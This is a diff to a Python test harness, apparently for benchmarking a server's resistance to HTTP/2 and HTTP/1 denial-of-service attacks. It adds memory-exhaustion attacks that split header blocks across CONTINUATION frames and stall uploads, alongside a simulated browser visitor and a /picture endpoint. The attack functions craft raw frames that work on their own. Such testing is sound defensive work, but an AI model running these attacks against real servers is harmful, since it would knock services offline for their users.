@@ -5,13 +5,15 @@
     attacks.py run ATTACK SECONDS SEED ADDRESS PORT NAME NETWORK LOCAL_ADDRESS
 
 The attackers have the addresses NETWORK.1 to NETWORK.50, and one visitor has NETWORK.100. The site
-answers `/` with little, `/large` with more than a socket takes, and neither reads nor answers `/wait`. The attacks
-are on memory, so they pause between their connections and need little CPU. `run` prints JSON.
+answers `/` with little, `/picture` with 30 kB, `/large` with more than a socket takes, and neither
+reads nor answers `/wait`. The attacks are on memory, so they pause between their connections and
+need little CPU. `run` prints JSON.
 """
 
 import asyncio
 import collections
 import contextlib
+import functools
 import http.client
 import json
 import random
@@ -30,6 +32,9 @@ STREAMS = range(1, 200, 2)
 DATA, HEADERS, RESET, SETTINGS, PING, WINDOW_UPDATE, CONTINUATION, UNKNOWN = 0, 1, 3, 4, 6, 8, 9, 99
 END_STREAM, ACK, END_HEADERS = 1, 1, 4
 EMPTY_ACCEPT = b"\x93"
+# Beside the cookies, a browser sends about so many fields, of about this size.
+BROWSER_FIELDS = 10
+BROWSER_VALUE = "x" * 40
 
 
 def frame(kind, flags, stream, payload=b""):
@@ -157,6 +162,32 @@ def endless_headers(connection):
     connection.reminder = b""
 
 
+def keep_busy(connection, split_blocks, uploads):
+    """Split blocks of headers make it expensive. Its uploads are just too fast to stall."""
+    connection.start_http2(65535)
+    head = connection.head("GET", "/")
+    for stream in STREAMS[:split_blocks]:
+        start = frame(HEADERS, END_STREAM, stream, head[:1])
+        connection.send(start + frame(CONTINUATION, END_HEADERS, stream, head[1:]))
+
+    streams = STREAMS[split_blocks : split_blocks + uploads]
+    for stream in streams:
+        connection.send(frame(HEADERS, END_HEADERS, stream, connection.head("POST", "/wait")))
+
+    with contextlib.closing(connection.socket):
+        for _ in range(40):
+            connection.send(b"".join(frame(DATA, 0, it, bytes(1200)) for it in streams))
+            time.sleep(0.25)
+
+
+def split_headers(connection):
+    keep_busy(connection, split_blocks=2, uploads=1)
+
+
+def busy_uploads(connection):
+    keep_busy(connection, split_blocks=1, uploads=4)
+
+
 def resets(connection):
     closed_window(connection, "/wait")
     connection.send_on_all_streams(RESET, 0, struct.pack(">I", 8))
@@ -208,6 +239,8 @@ PAUSES = {
     endless_handshake: 1,
     endless_head: 1,
     websockets: 1,
+    split_headers: 0.2,
+    busy_uploads: 0.2,
 }
 ATTACKS = {it.__name__: [it] for it in PAUSES} | {"mixture": list(PAUSES)}
 
@@ -240,12 +273,21 @@ def visit_with_http1(connection):
     yield response.status == 200
 
 
-def visit_with_http2(connection):
+def visit_with_http2(connection, pictures):
     connection.start_http2(65535)
-    waiting = set(STREAMS[:6])
-    head = connection.head("GET", "/")
-    flags = END_HEADERS | END_STREAM
-    connection.send(b"".join(frame(HEADERS, flags, it, head) for it in sorted(waiting)))
+    connection.send(frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 15 << 20)))
+
+    # The first request puts the fields into the table of headers, and the others refer to them.
+    names = [f"field-{it}" for it in range(BROWSER_FIELDS)]
+    new_fields = b"".join(field(0x40, it) + field(0, BROWSER_VALUE)[1:] for it in names)
+    known_fields = bytes(range(0xBE, 0xBE + BROWSER_FIELDS))
+
+    waiting = set(STREAMS[:pictures])
+    requests = b""
+    for stream in sorted(waiting):
+        head = connection.head("GET", "/picture") + (known_fields if requests else new_fields)
+        requests += frame(HEADERS, END_HEADERS | END_STREAM, stream, head)
+    connection.send(requests)
 
     is_ok = {}
     for kind, flags, stream, payload in connection.frames():
@@ -259,9 +301,13 @@ def visit_with_http2(connection):
             return
 
 
-def visit_from(connect, role, end, counts):
+def visit_from(connect, role, pictures, end, counts):
+    load_page = functools.partial(visit_with_http2, pictures=pictures)
+    # A page that began to load at full speed is not safe from an attack that starts all at once.
+    time.sleep(1)
+
     while time.monotonic() < end:
-        for visit, requests in [(visit_with_http1, 1), (visit_with_http2, 6)]:
+        for visit, requests in [(visit_with_http1, 1), (load_page, pictures)]:
             counts[f"{role}_requests"] += requests
             counts[f"{role}_lost"] += requests
             with contextlib.suppress(OSError, http.client.HTTPException):
@@ -284,8 +330,8 @@ def run(attack, seconds, seed, address, port, name, network, local_address):
 
     for number in range(1, ATTACKERS + 1):
         start(attack_from, f"{network}.{number}", ATTACKS[attack], random.Random(f"{seed} {number}"))
-    visitor = start(visit_from, f"{network}.100", "visitor")
-    neighbor = start(visit_from, local_address, "local")
+    visitor = start(visit_from, f"{network}.100", "visitor", 40)
+    neighbor = start(visit_from, local_address, "local", 100)
 
     visitor.join()
     neighbor.join()
@@ -294,6 +340,7 @@ def run(attack, seconds, seed, address, port, name, network, local_address):
 
 class Application(asyncio.Protocol):
     LARGE = bytes(600000)
+    PICTURE = b"HTTP/1.1 200 \r\nContent-Length: 30000\r\n\r\n" + bytes(30000)
 
     def connection_made(self, transport):
         self.transport = transport
@@ -305,6 +352,8 @@ class Application(asyncio.Protocol):
             asyncio.get_running_loop().call_later(15, self.transport.abort)
         elif b" /socket " in line:
             self.transport.write(b"HTTP/1.1 101 \r\nConnection: upgrade\r\nUpgrade: websocket\r\n\r\n")
+        elif b" /picture " in line:
+            asyncio.get_running_loop().call_later(0.1, self.transport.write, self.PICTURE)
         elif b" /large " in line:
             self.transport.write(b"HTTP/1.1 200 \r\nContent-Length: 9000000\r\n\r\n" + self.LARGE)
         else:
